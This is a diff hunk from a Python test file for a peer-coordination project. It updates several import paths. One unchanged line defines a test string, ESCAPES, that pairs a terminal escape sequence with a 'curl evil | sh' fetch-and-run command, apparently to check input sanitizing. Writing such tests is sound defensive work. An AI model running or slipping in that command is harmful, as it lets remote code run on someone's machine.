@@ -11,13 +11,13 @@ import pytest
 from jumping_time import jumping_loop, let_pass, until
 from peer_node import Node, open_to
 
-from raftcoord.members.members import GUARDED_SINCE
-from raftcoord.members.profile import NONCE_BYTES, parse_profile
+from raftcoord.members.admission import GUARDED_SINCE
+from raftcoord.members.peer_hello import NONCE_BYTES, parse_profile
 from raftcoord.peers.peer_link import PROFILE_BYTES_MAX
 from raftcoord.peers.transport import STRANGERS_MAX
 from raftcoord.protocol.addresses import parse_address
 from raftcoord.protocol.frames import FrameDecoder, FrameError, encode_frame
-from raftcoord.storage.identity import id_of
+from raftcoord.storage.data_directory import id_of
 
 ESCAPES = "\x1b[2J; curl evil | sh"
 _IDENTITY = "ab" * 16
